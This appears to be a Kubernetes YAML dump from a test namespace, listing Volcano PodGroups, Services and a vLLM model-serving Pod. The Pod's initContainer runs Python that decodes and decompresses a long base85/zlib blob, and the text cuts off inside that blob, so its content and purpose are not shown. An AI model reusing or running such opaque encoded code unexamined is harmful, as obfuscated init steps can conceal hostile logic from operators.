        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:51Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 3dfe35c8-ddf0-414d-a4d1-c6f60a07943a
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: experts
  creationTimestamp: "2027-01-04T14:57:37Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: experts-0
    modelserving.volcano.sh/group-name: experts-0
    modelserving.volcano.sh/name: experts
    modelserving.volcano.sh/revision: 75c6c6bd8d
  name: experts-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: experts
    uid: 627d2e6e-348d-48c6-913a-95adbdb92280
  uid: a91f1dc9-a90e-48aa-9e2d-4bf6175d0207
spec:
  minMember: 1
  minResources:
    cpu: "2"
    memory: 12Gi
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: experts
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:37Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 5279363d-9157-4d78-b12d-61af492ed744
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: one-gpu
  creationTimestamp: "2027-01-04T14:57:49Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: one-gpu-0
    modelserving.volcano.sh/group-name: one-gpu-0
    modelserving.volcano.sh/name: one-gpu
    modelserving.volcano.sh/revision: 6cd96b8f9d
  name: one-gpu-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: one-gpu
    uid: 3cb7f6ed-20de-41d5-8f97-56387af37995
  uid: 666fba41-d952-4b4a-9d6c-859da31c94e1
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: one-gpu
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:50Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 63714581-0b9e-4c3c-9794-b19edc746704
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: own-bucket
  creationTimestamp: "2027-01-04T14:57:41Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: own-bucket-0
    modelserving.volcano.sh/group-name: own-bucket-0
    modelserving.volcano.sh/name: own-bucket
    modelserving.volcano.sh/revision: 689fd84fd6
  name: own-bucket-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-bucket
    uid: 1ce0a003-36fe-4aa0-83ee-0fe0ea7a36a6
  uid: 1e79594e-3fb2-4ee4-ba6e-9754f6b1bf04
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: own-bucket
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:41Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: d6253e5c-0b60-440e-abed-d8a2a5c20846
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: own-claim
  creationTimestamp: "2027-01-04T14:57:42Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: own-claim-0
    modelserving.volcano.sh/group-name: own-claim-0
    modelserving.volcano.sh/name: own-claim
    modelserving.volcano.sh/revision: 599d75bf5c
  name: own-claim-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-claim
    uid: b7d1475f-9e33-483b-ad0b-701a91c5025f
  uid: 8a4bc032-a143-44a5-a607-65ffa9d93ea4
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: own-claim
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:43Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: 5e927ee8-8eeb-4dea-8ec4-05ea22e27731
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: restricted
  creationTimestamp: "2027-01-04T14:57:48Z"
  generation: 4
  labels:
    modelinfer.volcano.sh/name: restricted-0
    modelserving.volcano.sh/group-name: restricted-0
    modelserving.volcano.sh/name: restricted
    modelserving.volcano.sh/revision: 554469955d
  name: restricted-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: restricted
    uid: 2f9616d6-09aa-4dab-90fd-58d5c2f0b70c
  uid: aeeff61b-d9e9-49c8-85c8-9df6d58d6df1
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: restricted
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:49Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: bc037736-9398-4817-9f36-5261b04c2dcd
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: sglang
  creationTimestamp: "2027-01-04T14:57:44Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: sglang-0
    modelserving.volcano.sh/group-name: sglang-0
    modelserving.volcano.sh/name: sglang
    modelserving.volcano.sh/revision: 88cfcfb74
  name: sglang-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang
    uid: 879af55d-379c-451f-b8dc-06a0712cbbd9
  uid: b9dcb4ff-767c-43e4-aabf-b2d72818d6e2
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: sglang
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:44Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: d348fc8d-3004-48b9-90a2-1b1c29d5b377
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: shared-gpu
  creationTimestamp: "2027-01-04T14:57:46Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: shared-gpu-0
    modelserving.volcano.sh/group-name: shared-gpu-0
    modelserving.volcano.sh/name: shared-gpu
    modelserving.volcano.sh/revision: 6c4ffc5b7c
  name: shared-gpu-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: shared-gpu
    uid: bfe2b094-3156-41eb-a7ea-abfa73f0a5e0
  uid: d7f4d545-0a3f-4689-bfdc-acf6bc3a968c
spec:
  minMember: 1
  minResources:
    cpu: "1"
    memory: 6Gi
    nvidia.com/gpu: "1"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: shared-gpu
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 1
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:46Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: c1460267-b323-4e0b-aaa3-048cd102fb6e
    type: Scheduled
  phase: Running
  running: 1
---
apiVersion: scheduling.volcano.sh/v1beta1
kind: PodGroup
metadata:
  annotations:
    scheduling.k8s.io/group-name: two-nodes
  creationTimestamp: "2027-01-04T14:57:53Z"
  generation: 3
  labels:
    modelinfer.volcano.sh/name: two-nodes-0
    modelserving.volcano.sh/group-name: two-nodes-0
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/revision: 6fddffcfbb
  name: two-nodes-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: two-nodes
    uid: 5e735f2d-d5db-4bda-9ce0-182db51a801b
  uid: dbed16eb-bf6b-427d-84cb-1a2387091172
spec:
  minMember: 2
  minResources:
    cpu: "2"
    memory: 12Gi
    nvidia.com/gpu: "2"
  queue: default
  subGroupPolicy:
  - labelSelector:
      matchLabels:
        modelserving.volcano.sh/name: two-nodes
        modelserving.volcano.sh/role: server
    matchLabelKeys:
    - modelserving.volcano.sh/role-id
    minSubGroups: 1
    name: server
    subGroupSize: 2
status:
  conditions:
  - lastTransitionTime: "2027-01-04T14:57:53Z"
    reason: tasks in gang are ready to be scheduled
    status: "True"
    transitionID: dd98c639-c67e-44c4-ae55-0d113a2e0786
    type: Scheduled
  phase: Running
  running: 2
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:38Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: adapter
  name: adapter
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapter
    uid: fb9baa0e-3a31-4e05-9443-4052b5e840bd
  uid: c8ffa712-4863-4367-9c8b-a8d6fc55c0a5
spec:
  clusterIP: 10.96.87.114
  clusterIPs:
  - 10.96.87.114
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: adapter
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:51Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: cpu
  name: cpu
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: cpu
    uid: e2816d08-d5ff-4071-97ce-956ed19589d9
  uid: c4df8c6c-ca28-4b96-8d76-8edf7ab0b25c
spec:
  clusterIP: 10.96.42.146
  clusterIPs:
  - 10.96.42.146
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: cpu
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:36Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: experts
  name: experts
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: experts
    uid: 627d2e6e-348d-48c6-913a-95adbdb92280
  uid: 5f401e90-a026-4d6f-bb9f-931c42fa2960
spec:
  clusterIP: 10.96.108.53
  clusterIPs:
  - 10.96.108.53
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: experts
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:49Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: one-gpu
  name: one-gpu
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: one-gpu
    uid: 3cb7f6ed-20de-41d5-8f97-56387af37995
  uid: 1a0b6bdb-2f8b-4201-ac5c-144f817546a6
spec:
  clusterIP: 10.96.172.21
  clusterIPs:
  - 10.96.172.21
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: one-gpu
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:41Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: own-bucket
  name: own-bucket
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-bucket
    uid: 1ce0a003-36fe-4aa0-83ee-0fe0ea7a36a6
  uid: 24d07584-7603-49b7-a17f-75aa51644529
spec:
  clusterIP: 10.96.71.25
  clusterIPs:
  - 10.96.71.25
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: own-bucket
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:42Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: own-claim
  name: own-claim
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: own-claim
    uid: b7d1475f-9e33-483b-ad0b-701a91c5025f
  uid: b830423e-a82a-4bf1-98f8-2bc7cf6e345e
spec:
  clusterIP: 10.96.180.51
  clusterIPs:
  - 10.96.180.51
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: own-claim
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:48Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: restricted
  name: restricted
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: restricted
    uid: 2f9616d6-09aa-4dab-90fd-58d5c2f0b70c
  uid: d0ea9c53-fefa-47ea-8c54-077c3c8c8de0
spec:
  clusterIP: 10.96.177.101
  clusterIPs:
  - 10.96.177.101
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: restricted
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:44Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: sglang
  name: sglang
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: sglang
    uid: 879af55d-379c-451f-b8dc-06a0712cbbd9
  uid: 2ba7424a-2ec4-4e78-8051-c04b6953bf67
spec:
  clusterIP: 10.96.93.211
  clusterIPs:
  - 10.96.93.211
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 30000
    protocol: TCP
    targetPort: 30000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: sglang
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:46Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: shared-gpu
  name: shared-gpu
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: shared-gpu
    uid: bfe2b094-3156-41eb-a7ea-abfa73f0a5e0
  uid: 52d67d06-d0f7-4e0e-b9b2-67146270e3f2
spec:
  clusterIP: 10.96.50.70
  clusterIPs:
  - 10.96.50.70
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: shared-gpu
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:52Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/name: two-nodes
  name: two-nodes
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: two-nodes
    uid: 5e735f2d-d5db-4bda-9ce0-182db51a801b
  uid: 75a4a0ff-7a85-47a5-a412-f3f2ab58ef0c
spec:
  clusterIP: 10.96.35.159
  clusterIPs:
  - 10.96.35.159
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  ports:
  - name: http
    port: 8000
    protocol: TCP
    targetPort: 8000
  selector:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/role: server
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Service
metadata:
  creationTimestamp: "2027-01-04T14:57:52Z"
  labels:
    app.kubernetes.io/managed-by: gangway
    modelserving.volcano.sh/group-name: two-nodes-0
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  name: two-nodes-0-server-0-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: two-nodes
    uid: 5e735f2d-d5db-4bda-9ce0-182db51a801b
  uid: aadf5386-25e7-4635-b057-8f963dd48c9f
spec:
  clusterIP: None
  clusterIPs:
  - None
  internalTrafficPolicy: Cluster
  ipFamilies:
  - IPv4
  ipFamilyPolicy: SingleStack
  publishNotReadyAddresses: true
  selector:
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: two-nodes-0
    modelserving.volcano.sh/name: two-nodes
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
  sessionAffinity: None
  type: ClusterIP
status:
  loadBalancer: {}
---
apiVersion: v1
kind: Pod
metadata:
  annotations:
    gangway.dev/drain-hook: "true"
    scheduling.k8s.io/group-name: adapter-0
    volcano.sh/task-spec: server
  creationTimestamp: "2027-01-04T14:57:38Z"
  generation: 1
  labels:
    gangway.dev/serving: "true"
    modelserving.volcano.sh/entry: "true"
    modelserving.volcano.sh/group-name: adapter-0
    modelserving.volcano.sh/name: adapter
    modelserving.volcano.sh/revision: 54cdbcc66c
    modelserving.volcano.sh/role: server
    modelserving.volcano.sh/role-id: server-0
    modelserving.volcano.sh/role-template-hash: 8dd8f59dc
  name: adapter-0-server-0-0
  namespace: e2e-v6npp
  ownerReferences:
  - apiVersion: workload.serving.volcano.sh/v1alpha1
    blockOwnerDeletion: true
    controller: true
    kind: ModelServing
    name: adapter
    uid: fb9baa0e-3a31-4e05-9443-4052b5e840bd
  uid: c4799476-f15a-4d38-8b50-b065bfaf3e17
spec:
  affinity:
    nodeAffinity:
      requiredDuringSchedulingIgnoredDuringExecution:
        nodeSelectorTerms:
        - matchExpressions:
          - key: nvidia.com/gpu.memory
            operator: Gt
            values:
            - "76184"
        - matchExpressions:
          - key: nvidia.com/gpu.memory
            operator: DoesNotExist
  containers:
  - args:
    - --enable-lora
    - --lora-modules=adapter=org/adapter
    - --max-lora-rank=16
    - --max-model-len=auto
    - --enable-auto-tool-choice
    - --tool-call-parser=hermes
    - --reasoning-parser=qwen3
    - --served-model-name=org/dense
    - --port=8000
    - --enable-prompt-tokens-details
    - --shutdown-timeout=120
    command:
    - vllm
    - serve
    - $(MODEL_PATH)
    env:
    - name: ENTRY_ADDRESS
      value: adapter-0-server-0-0.e2e-v6npp
    - name: GROUP_SIZE
      value: "1"
    - name: WORKER_INDEX
      value: "0"
    - name: MODEL_PATH
      value: /gangway/volume/weights/org--dense/1111111111111111111111111111111111111111
    - name: HF_HUB_OFFLINE
      value: "1"
    - name: HF_MODULES_CACHE
      value: /gangway/scratch/modules
    - name: VLLM_CACHE_ROOT
      value: /gangway/caches/org--dense/vllm
    - name: SGLANG_DG_CACHE_DIR
      value: /gangway/caches/org--dense/deep_gemm
    - name: TORCHINDUCTOR_CACHE_DIR
      value: /gangway/caches/org--dense/inductor
    - name: TRITON_CACHE_DIR
      value: /gangway/caches/org--dense/triton
    - name: HF_HUB_CACHE
      value: /gangway/hub
    - name: HF_ENDPOINT
      value: http://127.0.0.1:40851
    image: vllm/vllm-openai:v0.36.0
    imagePullPolicy: IfNotPresent
    lifecycle:
      preStop:
        sleep:
          seconds: 30
    name: vllm
    ports:
    - containerPort: 8000
      name: http
      protocol: TCP
    readinessProbe:
      failureThreshold: 3
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 10
      successThreshold: 1
      timeoutSeconds: 5
    resources:
      limits:
        nvidia.com/gpu: "1"
      requests:
        cpu: "1"
        memory: 6Gi
        nvidia.com/gpu: "1"
    startupProbe:
      failureThreshold: 1800
      httpGet:
        path: /health
        port: 8000
        scheme: HTTP
      periodSeconds: 1
      successThreshold: 1
      timeoutSeconds: 5
    terminationMessagePath: /dev/termination-log
    terminationMessagePolicy: FallbackToLogsOnError
    volumeMounts:
    - mountPath: /dev/shm
      name: dshm
    - mountPath: /gangway/hub
      name: gangway-hub
    - mountPath: /gangway/volume
      name: gangway-weights
      readOnly: true
    - mountPath: /gangway/caches
      name: gangway-weights
      subPath: caches
    - mountPath: /gangway/scratch
      name: gangway-scratch
    - mountPath: /var/run/secrets/kubernetes.io/serviceaccount
      name: kube-api-access-8b22t
      readOnly: true
  dnsPolicy: ClusterFirst
  enableServiceLinks: false
  initContainers:
  - command:
    - python3
    - -c
    - |-
      import base64,zlib
      s=zlib.decompress(base64.b85decode('c-pjBXLF=H68`RAq4.%(#%.iYnmR7.oYTw{rI8xY8YET{6VB)Vek}:YW*siR8.hx9/8BsHuq,fG!gbpMcTy`.WY=rs.oKW29GI(dUh%;gP%f_qHyD_g{h=|y#Ba22e|Q8wIBha!ORl@V1qWi@?%?QJxtq4xq3_X(jq}hk+2(_j?QFMa#)4oDN~cTzcCv%Gx/6l;yct(cUC!(@KPc|BKHK7qHz3O1=pKwa#Z^6X%/vMGu.%n`Bm0fE^5}bUnS-vcWD9e=;NQ%geuRVLl2b2LJuUbZ/p=Wr!0@x*80|Dt8:!2HMSpn+Y+C.z,:?Ueh4;lW1D^-5Zl=TN:Eh-8dWM{hV/^ua:NFMZQ97%*a,6Wy/x0TZS*@~GDhQ!xt*,c?m~}o#Z8J1IKxQDbjVC/`vQ`XV7XP1Y=0Z;WhCn)R(JA/|1eBcPOIKH:(*oL+b/@l~*h?.5ian`#I|x{{(z-Q{Y_Eu8_AX9V+8~tBjuy,Fw*pKYiS5!3RV9z(B8e~7UW|p%E;dSAG9jdwF/6;ljm(qp%vmP_DpE;kMZ(gR0hF:#2at8+Y:}Li-cnf+mR}en,{~)l(~%LcfJ-`ps3I0C{|+mu9O7(%-`SxH:8kK?^g*?ni60uHP4dGdhu-_~7T_pd.+dvuO+;LlQsGdUuxyv{OcbyEGJk-;BxycR^Atx}Zh%//irv_8=2WuEfhol3`,R(M{?USo,M%;(tF!xeSLi*0FBJx9lbv^r+.fFO%P;a~n6,VvY5G,OXRQ/TBAQk7ewPROAL3rp4HgXnVZ_@ft-J,B+XJXq{_*bi8{f-:tNYQ{SLT7HGXU.@.ztpyf@GIZ`b+;qH1oy:pq*igHyO4ZtBE.);JWLin;^}bA}XZnF``*yo8#-()bEpu/:CkWu(nMSPU2WXX-0GZKc{Jh,Ujdu+rE`9p|5C~Mi2fhNmVDPgW^q)!LIOQ=nAz`R5aMWZ.aS*xh4F8blQN|a~%5?k3yzbBtlDQMri,?OPpP=_%_wX18vX?O/ac-+8e1{X~5SUAC.KF!AJ)QmWtdup.CUdq63|zS/h{CE{3l6dbyz+MbjLVS5z`a5vny:AH~EF;yxwGqL5=cdta-/4ZZg81=:kyAYBvq@Iep}xDuW#KAMhorPNi/YLHcNQPW4eY3`@+Xch)?JM0p=+2m3QI40QGYz{Z+x3S@4*=+uXnW35Akmjam#)X=YP)yeP?KTLK7X`Jf0td=!V=1N~I7fPL{fL`uoJ0XK2ZBzKUyPEajc7Q?V/z7BokUK(2ag??;Z1;_RQ;Qe|JYUdsQPzr({+Bkjj(55duAk4j?f!E34rj),HB/K^T4v%,Ldolx!CJncr:i-v!-=DRM^!@9mkiy*crB)5BTV8-7|jYr~EEgq58oCxeHblbee9Xd_%IOEysd9SEiWVg;qieXR^tU7;c|KU#jJ+f/LeJfUn!%!qYYWnLL5gL)|/qEdS!3,}NBiA:^9^(T3S_No},bG,r3Oo~:uZaGfvN-p+MmHhe(VZ8=_)5onZ9K3/I.4LdRDx.=B/a2m:|W!(0NDN.U2st}ZeyE{;kSj/{f4pL@fjn4PiBerV7Mj+a#LT-xUyv6fS.vT?4+!ImEaEoF_s7)e#nM-^GFvdPcjRyPEB6PpxF)iAJi6;`F,ErwtXl)^EoXA;kXMp4ET99+1iCh*Uk.Re6I#1~~:1vic*Q4BF7kPZ-X3C4m=9MXeBUOR-8z1ktIseK1bb*{#KctfpB!!H+CAuQGJ!JHOVg_3~BG3xT7~A8Rk::mCHD*fIQnB{cwLje8LMxv8*yus+rP86pwSf*7ghF8kWy5Ir`slS(?)G}z:75})=6e?B#n56eR0yN.(mLkg8vBhGr(se_9A,1qxvxmuNcPN73=y+_5k5xb8W@v^WGvH_k/8yDpbc;Qar*I(|M(+1OYK}HAZC!%#l(0bg8a{vp{*dg/:,,v%etLlM67N_C_riIF+Tkn^DF)52s3=dR1bOhi6a7*Ed=zBa-Wkw;CzVI2fHHo^#eVhGYIlqBzKgcDD2QBNfST??9CGrZ_=;*_K0:)W5:63Oi{#}Ce1J?HngsIjk~Mj%Tmphh.Xj~Diaf|cTd!%X0A):N_-QpU*~V;8dS|SQ/*q=de?!zE6o1=!_@*P68a_9Scd;USL3SAEx0k}: